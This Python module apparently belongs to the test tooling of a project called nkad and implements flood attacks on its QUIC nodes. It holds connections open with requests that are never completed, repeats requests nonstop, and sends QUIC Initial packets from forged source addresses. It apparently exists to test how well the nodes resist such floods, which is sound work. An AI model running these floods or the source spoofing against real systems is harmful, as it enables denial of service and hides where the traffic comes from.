"""Attacks that run until they are cancelled, with one task per connection."""

from __future__ import annotations

import asyncio
import socket
import time
from collections.abc import Callable, Coroutine, Iterable

from aioquic.quic.connection import QuicConnection

from nkad import wire
from nkad.records import Identity
from nkad.transport import REQUEST_STREAM, Busy, NoAnswer, StreamWasReset, Unreachable, configuration
from nkad.wire import Socket

from .peers import NETWORK, Peer

# From linux/in.h.
IP_TRANSPARENT = 19

# Nodes drop a request that is incomplete after 10 s.
RENEW_SECONDS = 9

# An attacker's delay between attempts to connect.
RETRY_SECONDS = 1

# Concurrent handshakes. More would time out in this process, whatever the node does.
HANDSHAKES = 16

PING = wire.Ping()

Attack = Callable[["Flood"], Coroutine[None, None, None]]


class Flood:
    """Running attacks, and counters of their traffic. A context manager: it cancels them on exit."""

    def __init__(self, attacks: Iterable[Attack]) -> None:
        self.attacks, self.held, self.packets, self.bytes = list(attacks), 0, 0, 0

    async def __aenter__(self) -> Flood:
        self.began = time.monotonic()
        self._handshakes = asyncio.Semaphore(HANDSHAKES)
        self._tasks = [asyncio.ensure_future(attack(self)) for attack in self.attacks]
        return self

    async def __aexit__(self, *_: object) -> None:
        left = set(self._tasks)
        while left:
            # Cancels repeatedly, because a task can miss a cancellation that coincides with the end of its connection.
            for task in left:
                task.cancel()
            _, left = await asyncio.wait(left, timeout=1)

    async def settle(self, held: int, seconds: float) -> None:
        """Waits until this number of connections is open, up to a time limit."""
        until = time.monotonic() + seconds
        while self.held < held and time.monotonic() < until:
            await asyncio.sleep(0.1)
        self.began, self.packets, self.bytes = time.monotonic(), 0, 0

    def rate(self) -> str:
        seconds = time.monotonic() - self.began
        return f"{self.packets / seconds:.0f} packets and {self.bytes / seconds / 1000:.1f} kB a second"

    def count(self, packet: bytes) -> None:
        self.packets += 1
        self.bytes += len(packet)

    async def pause(self, peer: Peer, seconds: float) -> None:
        """Waits for some seconds, or until the connection has ended."""
        await asyncio.wait([asyncio.ensure_future(peer.wait_closed())], timeout=seconds)

    async def dial(self, to: Socket, source: str, **options: bool) -> Peer:
        """Connects, retrying until it succeeds, and counts the packets sent from then on."""
        while True:
            try:
                async with self._handshakes:
                    peer = await Peer.dial(to, source, **options)
                break
            except (Unreachable, OSError):
                await asyncio.sleep(RETRY_SECONDS)
        send = peer._transport.sendto

        def counted(data: bytes, to: object = None) -> None:
            self.count(data)
            send(data, to)

        peer._transport.sendto = counted
        return peer


def hold(to: Socket, source: str, request: wire.Request = PING, unread: int = 1) -> Attack:
    """Holds a connection open with one request that is never completed, and some whose responses are never read."""

    async def attack(flood: Flood) -> None:
        while True:
            peer = await flood.dial(to, source, takes_answers=False)
            flood.held += 1
            try:
                while peer.is_open:
                    peer.send(REQUEST_STREAM, whole=False)
                    for _ in range(unread):
                        peer.send(REQUEST_STREAM + wire.encode(request, client_mode=True))
                    await flood.pause(peer, RENEW_SECONDS)
            finally:
                flood.held -= 1

    return attack


def repeat(to: Socket, source: str, frame: bytes, at_once: int = 1) -> Attack:
    """Sends the same request again as soon as it is answered."""

    async def ask(peer: Peer) -> None:
        while peer.is_open:
            try:
                await peer.exchange(REQUEST_STREAM + frame)
            # aioquic raises ValueError if a stream ends at the moment when it is abandoned.
            except (Busy, NoAnswer, StreamWasReset, ValueError):
                await asyncio.sleep(0.05)

    async def attack(flood: Flood) -> None:
        while True:
            peer = await flood.dial(to, source)
            await asyncio.gather(*(ask(peer) for _ in range(at_once)))

    return attack


def send_from(source: str, to: Socket, packet: bytes) -> None:
    """Sends a packet with this source address."""
    with socket.socket(socket.AF_INET, socket.SOCK_DGRAM) as sender:
        # Lets root send from addresses that this host does not have.
        sender.setsockopt(socket.SOL_IP, IP_TRANSPARENT, 1)
        sender.bind((source, 0))
        sender.sendto(packet, (str(to.ip), to.port))


def forge(source: str, to: Socket, at_once: int, a_second: int) -> Attack:
    """Sends QUIC Initial packets with a spoofed source address."""

    def first_packet() -> bytes:
        quic = QuicConnection(configuration=configuration(Identity(), NETWORK))
        quic.connect((str(to.ip), to.port), time.time())
        return quic.datagrams_to_send(time.time())[0][0]

    async def attack(flood: Flood) -> None:
        sent = 0
        while True:
            packet = first_packet()
            send_from(source, to, packet)
            flood.count(packet)
            sent += 1
            if sent > at_once:
                await asyncio.sleep(1 / a_second)

    return attack
